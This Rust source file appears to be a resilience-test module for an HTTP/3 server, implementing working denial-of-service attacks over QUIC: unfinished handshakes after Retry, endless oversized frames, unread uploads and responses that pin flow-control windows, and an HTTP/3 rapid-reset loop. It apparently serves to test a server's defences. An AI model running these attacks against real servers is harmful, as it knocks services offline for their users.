//! Attacks over HTTP/3, from clients that speak QUIC correctly and write their frames themselves.

use std::io;
use std::net::{Ipv4Addr, SocketAddr};
use std::sync::Arc;
use std::sync::atomic::{AtomicU64, AtomicUsize, Ordering::Relaxed};
use std::time::{Duration, Instant};

use bytes::BytesMut;
use futures::future::join_all;
use postern_dataplane_support::{any_certificate, http3};
use quinn::{Connection, SendStream, VarInt};
use quinn_proto::DatagramEvent;
use tokio::net::UdpSocket;
use tokio::time::sleep;

use crate::attack::forever;
use crate::http2::STREAMS;
use crate::server::UNREAD;

const SOURCE: (Ipv4Addr, u16) = (Ipv4Addr::new(127, 0, 0, 2), 0);
const DATA: u8 = 0;
const HEADERS: u8 = 1;
const SETTINGS: u8 = 4;
const UNKNOWN: u8 = 0x21;
/// Fields of QPACK's static table.
const GET: u8 = 0xc0 | 17;
const POST: u8 = 0xc0 | 20;
const HTTPS: u8 = 0xc0 | 23;
const CANCELLED: VarInt = VarInt::from_u32(0x10c);
/// The length that an endless frame declares.
const ENDLESS: u32 = (1 << 30) - 1;
/// How many bytes of each response the clients accept.
const WINDOW: u32 = 4096;
const PAUSE: Duration = Duration::from_millis(5);

/// How many clients leave their responses unread.
pub const READERS: usize = 3;
/// How many Retry packets have arrived.
pub static RETRIES: AtomicU64 = AtomicU64::new(0);
/// It grows when the responses on all streams of those clients have filled their windows.
pub static STALLED: AtomicU64 = AtomicU64::new(0);

/// Closes its connection when it is dropped, so that the next attack begins without it.
struct Client {
    quic: Connection,
    control: SendStream,
}

impl Client {
    async fn connect(address: SocketAddr) -> io::Result<Self> {
        let connecting = quinn::Endpoint::client(SOURCE.into())?.connect_with(config(), address, "a.test");
        let quic = connecting.map_err(io::Error::other)?.await?;
        let mut control = quic.open_uni().await?;
        control.write_all(&[0, SETTINGS, 0]).await?;
        Ok(Self { quic, control })
    }

    /// Sends `start` and then zeros on all streams that it may open, and reads nothing. Goes on until the connection is closed.
    async fn fill_streams(&self, start: &[u8]) -> io::Result<()> {
        let streams = (0..STREAMS).map(|_| async {
            while let Ok((mut send, _unread)) = self.quic.open_bi().await {
                // Another stream replaces one that is refused.
                let _ = fill(&mut send, start).await;
            }
        });
        join_all(streams).await;
        Ok(())
    }
}

impl Drop for Client {
    fn drop(&mut self) {
        self.quic.close(CANCELLED, b"");
    }
}

fn config() -> quinn::ClientConfig {
    let (mut config, mut transport) =
        (http3::config(&any_certificate::client(&[])), quinn::TransportConfig::default());
    transport.stream_receive_window(WINDOW.into());
    config.transport_config(Arc::new(transport));
    config
}

fn frame_header(kind: u8, length: u32) -> Vec<u8> {
    [&[kind][..], &(length | 1 << 31).to_be_bytes()].concat()
}

fn head(method: u8, path: &str) -> Vec<u8> {
    let fields =
        [&[0, 0, method, HTTPS, 0x50, 6][..], b"a.test", &[0x51, path.len() as u8], path.as_bytes()].concat();
    [frame_header(HEADERS, fields.len() as u32), fields].concat()
}

async fn fill(stream: &mut SendStream, start: &[u8]) -> io::Result<()> {
    stream.write_all(start).await?;
    loop {
        stream.write_all(&[0; 16_384]).await?;
        sleep(PAUSE).await;
    }
}

/// Has the server sign, also after a Retry, and never responds to that.
pub async fn unfinished_handshake(address: SocketAddr) -> io::Result<()> {
    let socket = UdpSocket::bind(SOURCE).await?;
    socket.connect(address).await?;
    let mut endpoint = quinn_proto::Endpoint::new(Arc::default(), None, false, None);
    let (_, mut quic) =
        endpoint.connect(Instant::now(), config(), address, "a.test").map_err(io::Error::other)?;
    loop {
        let (mut outgoing, mut response) = (Vec::new(), BytesMut::with_capacity(2048));
        while quic.poll_transmit(Instant::now(), 1, &mut outgoing).is_some() {
            socket.send(&std::mem::take(&mut outgoing)).await?;
        }
        tokio::time::timeout(100 * PAUSE, socket.recv_buf(&mut response)).await??;
        let is_retry = response.first().is_some_and(|first| first & 0xf0 == 0xf0);
        RETRIES.fetch_add(is_retry.into(), Relaxed);
        match endpoint.handle(Instant::now(), address, None, None, response, &mut outgoing) {
            Some(DatagramEvent::ConnectionEvent(_, event)) if is_retry => quic.handle_event(event),
            _ => return Ok(()),
        }
    }
}

pub async fn oversized_heads(address: SocketAddr) -> io::Result<()> {
    Client::connect(address).await?.fill_streams(&frame_header(HEADERS, ENDLESS)).await
}

pub async fn oversized_unknown_frames(address: SocketAddr) -> io::Result<()> {
    let (mut client, start) = (Client::connect(address).await?, frame_header(UNKNOWN, ENDLESS));
    let (mut request, _unread) = client.quic.open_bi().await?;
    let (first, second) = tokio::join!(fill(&mut client.control, &start), fill(&mut request, &start));
    first.and(second)
}

pub async fn unread_uploads(address: SocketAddr) -> io::Result<()> {
    Client::connect(address)
        .await?
        .fill_streams(&[head(POST, UNREAD), frame_header(DATA, ENDLESS)].concat())
        .await
}

pub async fn unread_responses(address: SocketAddr) -> io::Result<()> {
    static FULL: AtomicUsize = AtomicUsize::new(0);
    let (client, mut unread) = (Client::connect(address).await?, Vec::new());
    for _ in 0..STREAMS {
        let (mut send, response) = client.quic.open_bi().await?;
        send.write_all(&head(GET, "/bytes/300000")).await?;
        unread.push(response);
    }
    for response in &mut unread {
        // It shows that the response has begun, and is too little to open the window.
        response.read_exact(&mut [0]).await.map_err(io::Error::other)?;
    }
    while client.quic.stats().udp_rx.bytes < u64::from(STREAMS * WINDOW) {
        sleep(PAUSE).await;
    }
    if FULL.fetch_add(1, Relaxed) + 1 == READERS {
        STALLED.fetch_add(1, Relaxed);
    }
    forever().await
}

pub async fn rapid_reset(address: SocketAddr) -> io::Result<()> {
    let client = Client::connect(address).await?;
    loop {
        let mut batch = Vec::new();
        for _ in 0..STREAMS / 2 {
            let (mut send, response) = client.quic.open_bi().await?;
            // Its body never comes. A request that got its response would make up for a reset.
            send.write_all(&head(POST, "/")).await?;
            batch.push((send, response));
        }
        // A reset discards the head unless that has been sent.
        sleep(PAUSE).await;
        for (mut send, mut response) in batch {
            // The response may have been faster.
            let _ = (send.reset(CANCELLED), response.stop(CANCELLED));
        }
    }
}
